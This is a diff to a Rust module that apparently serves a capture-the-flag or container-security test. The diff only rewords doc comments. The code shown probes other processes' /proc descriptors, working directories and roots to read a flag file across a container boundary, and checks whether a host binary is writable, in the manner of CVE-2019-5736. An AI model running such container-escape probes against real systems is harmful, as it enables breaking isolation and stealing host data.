@@ -1,15 +1,15 @@
-//! Lies in wait for processes that enter the container, and takes what they have brought along.
+//! Watches for processes that enter the container and tries to use the host resources they leak.
 
 use std::fs::{self, File};
 use std::io;
 use std::os::fd::AsRawFd;
 use std::path::{Path, PathBuf};
 
-/// Steps from any folder to its root.
+/// Relative path from any directory up to its filesystem root.
 const UP: &str = "../../../../../../../../../../../..";
 
-/// Looks for the flag from every folder that another process has open or stands in, until it is
-/// found.
+/// Tries to read the flag file through every other process's open descriptors, working directory
+/// and root, until it succeeds.
 pub(crate) fn descriptors(flag: &str) -> io::Result<()> {
     let up = format!("{UP}{flag}");
     loop {
@@ -27,8 +27,9 @@ pub(crate) fn descriptors(flag: &str) -> io::Result<()> {
     }
 }
 
-/// Looks for the first program that is not of this container, and says whether it could be written to
-/// (CVE-2019-5736). Not now: the shim of this very container runs it, and what runs is busy.
+/// Waits for a process that runs a host binary, and prints whether that binary is on a writable
+/// mount (CVE-2019-5736). An actual write would fail with ETXTBSY, because this container's shim is
+/// running the binary.
 pub(crate) fn program() -> io::Result<()> {
     let program = loop {
         let found = others()?.into_iter().find_map(|process| {
@@ -48,7 +49,7 @@ pub(crate) fn program() -> io::Result<()> {
     Ok(())
 }
 
-/// The processes in sight but for this one.
+/// Returns the /proc directories of all other visible processes.
 fn others() -> io::Result<Vec<PathBuf>> {
     let own = std::process::id();
     let entries = fs::read_dir("/proc")?.flatten();
